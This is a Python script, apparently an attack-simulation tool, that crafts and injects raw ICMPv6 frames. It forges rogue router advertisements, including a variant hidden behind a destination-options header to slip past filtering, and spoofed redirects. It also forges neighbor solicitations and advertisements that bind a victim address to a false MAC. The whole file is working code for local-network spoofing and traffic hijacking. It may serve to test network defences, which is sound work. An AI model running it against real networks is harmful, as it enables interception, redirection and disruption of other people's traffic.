#!/usr/bin/env python3
# SPDX-License-Identifier: Apache-2.0
"""Sends the IPv6 frames that an attacker would: forge6.py IF, and on each line of stdin

    DST-MAC SRC-IP DST-IP echo
    DST-MAC SRC-IP DST-IP advert [hidden]    a router, with a prefix; hidden: behind an option
    DST-MAC SRC-IP DST-IP redirect FOR       "I am the better way to FOR"
    DST-MAC SRC-IP DST-IP solicit TARGET     "where is TARGET?", from a false MAC
    DST-MAC SRC-IP DST-IP claim TARGET       "TARGET is at the false MAC"
"""

import socket
import struct
import sys

FALSE_MAC = bytes.fromhex("026666666666")
ICMP6, DESTINATION_OPTIONS = 58, 60


def ip(text):
    return socket.inet_pton(socket.AF_INET6, text)


def checksum(data):
    total = sum(struct.unpack(f"!{len(data) // 2}H", data))
    while total >> 16:
        total = (total & 0xffff) + (total >> 16)
    return ~total & 0xffff


def message(verb, source, argument):
    """Type and body, by RFC 4443 and RFC 4861."""
    if verb == "echo":
        return 128, bytes(4)
    if verb == "advert":
        prefix = struct.pack("!BBBBIII", 3, 4, 64, 0xc0, 600, 600, 0) + ip("2001:db8:666::")
        return 134, struct.pack("!BBHII", 64, 0, 600, 0, 0) + prefix
    if verb == "redirect":
        return 137, bytes(4) + source + ip(argument)
    if verb == "solicit":
        return 135, bytes(4) + ip(argument) + b"\1\1" + FALSE_MAC
    return 136, b"\x20\0\0\0" + ip(argument) + b"\2\1" + FALSE_MAC


def packet(source, target, verb, argument=""):
    source, target = ip(source), ip(target)
    kind, body = message(verb, source, argument)
    pseudo = source + target + struct.pack("!II", 4 + len(body), ICMP6)
    payload = struct.pack("!BBH", kind, 0, checksum(pseudo + bytes([kind, 0]) + body)) + body
    header = ICMP6
    if argument == "hidden":
        header, payload = DESTINATION_OPTIONS, bytes([ICMP6, 0, 1, 4, 0, 0, 0, 0]) + payload
    return struct.pack("!IHBB", 6 << 28, len(payload), header, 255) + source + target + payload


def main(interface):
    sock = socket.socket(socket.AF_PACKET, socket.SOCK_DGRAM)
    for mac, *words in map(str.split, sys.stdin):
        sock.sendto(packet(*words), (interface, 0x86dd, 0, 0, bytes.fromhex(mac.replace(":", ""))))


if __name__ == "__main__":
    main(sys.argv[1])
